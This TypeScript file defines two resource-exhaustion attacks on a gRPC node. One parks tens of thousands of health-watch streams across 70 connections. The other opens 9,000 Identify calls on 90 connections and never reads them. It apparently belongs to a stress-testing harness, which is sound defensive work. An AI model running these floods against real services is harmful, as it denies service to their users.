import { setTimeout as sleep } from "node:timers/promises";
import { type Attack, isOver, leftMs, tally } from "./attack.ts";
import { methods } from "./methods.ts";
import { openConnections, type RawCall } from "./raw-client.ts";

// Attacks that open many gRPC streams, or never read from them.

const emptyMessage = new Uint8Array(0);

export const parkedWatches: Attack = {
  name: "parked-watches",
  description: "70 connections with 65,536 streams that watch the node's health",
  run: async (target) => {
    const connections = await openConnections(target.client, 70);
    const calls: RawCall[] = [];
    for (let round = 0; round < 945 && !isOver(target); round++) {
      for (const connection of connections) {
        if (connection.session.destroyed) continue;
        const call = connection.call(methods.watch);
        void call.send(emptyMessage);
        call.end();
        calls.push(call);
      }
      if (round % 10 === 0) await sleep(5);
    }
    await sleep(leftMs(target));
    const open = calls.filter((call) => call.isOpen).length;
    return `${connections.length} connections, ${calls.length} streams tried, ${open} open`;
  },
};

export const unreadCalls: Attack = {
  name: "unread-calls",
  description: "9,000 Identify calls on 90 connections, never read",
  run: async (target) => {
    const connections = await openConnections(target.client, 90);
    const calls = connections.flatMap((connection) =>
      Array.from({ length: 100 }, () => connection.call(methods.identify, { reads: false })),
    );
    for (const call of calls) {
      void call.send(emptyMessage);
      call.end();
    }
    await sleep(leftMs(target));
    return `statuses: ${tally(calls.map(({ status }) => status))}`;
  },
};

export const streamAttacks: readonly Attack[] = [parkedWatches, unreadCalls];
